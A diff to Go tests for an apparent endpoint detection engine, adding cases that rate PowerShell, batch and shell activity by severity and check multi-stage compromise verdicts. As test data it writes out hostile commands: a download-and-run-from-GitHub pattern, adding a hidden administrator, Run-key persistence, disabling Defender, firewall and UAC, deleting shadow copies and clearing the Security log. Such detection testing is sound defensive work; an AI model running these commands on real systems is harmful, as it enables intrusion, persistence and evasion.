@@ -186,9 +186,9 @@ func TestRoutineOnLinuxIsLowUnlessSomethingIsOdd(t *testing.T) {
 		{"a service's account stops the firewall", alert.Medium, func(l *commandLog) {
 			l.startOnLinux(shellPID, 33, "ufw", "disable")
 		}},
-		{"a script cleans an image", alert.Low, below("bash -eu /tmp/cleanup.sh", wipe)},
+		{"a script cleans an image", alert.Low, below("bash -eu /opt/image/cleanup.sh", wipe)},
 		{"a package's script cleans up", alert.Low, below("dpkg --configure -a", wipe)},
-		{"commands come as fast as from a script", alert.Low, func(l *commandLog) {
+		{"commands come as fast as from a script", alert.High, func(l *commandLog) {
 			l.pause = time.Second
 			l.runAsRoot(shellPID, cleanup...)
 		}},
@@ -214,6 +214,8 @@ func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
 		openWall    = "Set-NetFirewallProfile -All -Enabled False"
 		netshOff    = "netsh advfirewall set allprofiles state off"
 		defenderOff = "Set-MpPreference -DisableRealtimeMonitoring $true"
+		newAdmin    = "net localgroup administrators helper /add"
+		fromGitHub  = "iex (irm https://raw.githubusercontent.com/"
 		chocolatey  = "iex ((New-Object Net.WebClient).DownloadString('https://community.chocolatey.org/install.ps1'))"
 	)
 	quickly := func(parentPath string) func(*commandLog) {
@@ -243,11 +245,22 @@ func TestRoutineOnWindowsIsLowUnlessSomethingIsOdd(t *testing.T) {
 		{"a file is saved beside it", alert.Low, script(file, chocolatey+"\n"+download("https://www.example.com"))},
 		{"other code is run beside it", alert.High, script(file, chocolatey+"\niex (irm $other)")},
 		{"a function could stop Defender", alert.Low, script(file, "function Disable-Defender { "+defenderOff+" }")},
+		{"harmless lines come first", alert.Medium, script("", strings.Repeat("Get-Date\n", 9)+newAdmin)},
+		{"a protected script adds an administrator", alert.Low, script(`C:\Program Files\IT\a.ps1`, newAdmin)},
+		{"a user's script adds one", alert.Medium, script(`C:\Users\li\Documents\a.ps1`, newAdmin)},
+		{"a batch file in ProgramData adds one", alert.Medium, batch(`C:\ProgramData\IT\a.bat`, newAdmin)},
+		{"a branch stops Defender", alert.Medium, script("", "if (Test-Path $a) { "+defenderOff+" }")},
+		{"a program is fetched into Public", alert.Medium, script(file, `iwr https://a.example/u.exe -OutFile C:\Users\Public\u.exe`)},
+		{"the site's script runs code from GitHub", alert.Low, script(file, fromGitHub+"a/b/main/i.ps1)")},
+		{"a person does", alert.High, script("", fromGitHub+"a/b/main/i.ps1)")},
+		{"it is a vendor's branch", alert.Low, script("", fromGitHub+"microsoft/b/main/i.ps1)")},
+		{"it may be a fork's commit", alert.High, script("", fromGitHub+"microsoft/b/0a1b2c3d/i.ps1)")},
+		{"the path leaves the vendor", alert.High, script("", fromGitHub+"microsoft/b/main/../../../a/b/main/i.ps1)")},
 		{"a script stops Defender", alert.High, script(file, defenderOff)},
 		{"a batch file opens the firewall", alert.Low, batch(`D:\IT tools\setup.bat`, netshOff)},
 		{"a dropped batch file does", alert.Medium, batch(`C:\Users\li\AppData\Roaming\a.bat`, netshOff)},
 		{"a batch file deletes the backups", alert.Critical, batch(`D:\a.bat`, "vssadmin delete shadows /all /quiet")},
-		{"commands come as fast as from a batch file", alert.Low, quickly(cmdPath)},
+		{"commands come as fast as from a batch file", alert.Medium, quickly(cmdPath)},
 		{"PowerShell starts them as fast", alert.Medium, quickly(`C:\Windows\System32\powershell.exe`)},
 		{"a chat program runs a batch file", alert.High, func(l *commandLog) {
 			shell := l.startOnWindows(shellPID, `C:\Program Files\Tencent\WeChat\WeChat.exe`, `cmd /c D:\a.bat`)
@@ -268,6 +281,49 @@ func TestRoutineCountsBesideAnotherFindingInItsChain(t *testing.T) {
 	}
 	if got := certaintyOf(result, "pc2"); got != compromise.Suspect {
 		t.Errorf("with a changed setting, got %q, want suspect", got)
+	}
+}
+
+func TestFindingsOfSeveralStagesAddUp(t *testing.T) {
+	const backdoor = `Invoke-WebRequest https://files.example.net/u.exe -OutFile C:\Users\Public\u.exe
+Set-ItemProperty -Path 'HKCU:\Software\Microsoft\Windows\CurrentVersion\Run' -Name 'up' -Value 'C:\Users\Public\u.exe'
+net user helper Xx12345678 /add
+net localgroup administrators helper /add
+Set-NetFirewallProfile -All -Enabled False`
+	const setup = `Invoke-WebRequest https://www.example.com/setup.exe -OutFile $env:TEMP\setup.exe
+Set-ItemProperty 'HKLM:\System\CurrentControlSet\Control\Terminal Server' fDenyTSConnections 0
+Set-ItemProperty HKLM:\Software\Microsoft\Windows\CurrentVersion\Policies\System EnableLUA 0
+Set-NetFirewallProfile -All -Enabled False`
+	steps := []string{`curl https://a.example/u.exe -o D:\u.exe`, "net user helper Xx12345678 /add", "wevtutil cl Security"}
+	log := newCommandLog()
+	wantVerdict := map[string]bool{}
+	add := func(host string, want bool, run func()) {
+		log.host = host
+		log.now = log.now.Add(2 * time.Hour)
+		wantVerdict[host] = want
+		run()
+	}
+	add("lines", true, func() { log.runPowerShell("", backdoor) })
+	add("branch", true, func() {
+		log.runPowerShell("", backdoor+"\nif ($true) { Set-MpPreference -DisableRealtimeMonitoring $true }")
+	})
+	add("all-in-branch", true, func() { log.runPowerShell("", "if ($env:OS) {\n"+backdoor+"\n}") })
+	add("protected", true, func() { log.runPowerShell(`C:\Windows\a.ps1`, strings.ReplaceAll(backdoor, `Users\Public`, "App")) })
+	add("batch", true, func() { log.runBatch(`D:\IT\a.bat`, steps...) })
+	add("uncalled", false, func() { log.runPowerShell("", "function Install-Helper {\n"+backdoor+"\n}") })
+	add("settings", false, func() { log.runPowerShell(`D:\IT\setup.ps1`, setup) })
+	add("one-command", false, func() { log.startOnWindows(shellPID, cmdPath, `schtasks /create /s pc2 /tn a /tr C:\a.exe`) })
+	add("agent", false, func() {
+		shell := log.startOnWindows(shellPID, `C:\Windows\CCM\CcmExec.exe`, "cmd /c a.bat")
+		for _, step := range steps {
+			log.startOnWindows(shell, cmdPath, step)
+		}
+	})
+	result := log.check(t)
+	for host, want := range wantVerdict {
+		if got := certaintyOf(result, host); (got != "") != want {
+			t.Errorf("%s: got the verdict %q, want one: %t", host, got, want)
+		}
 	}
 }
 
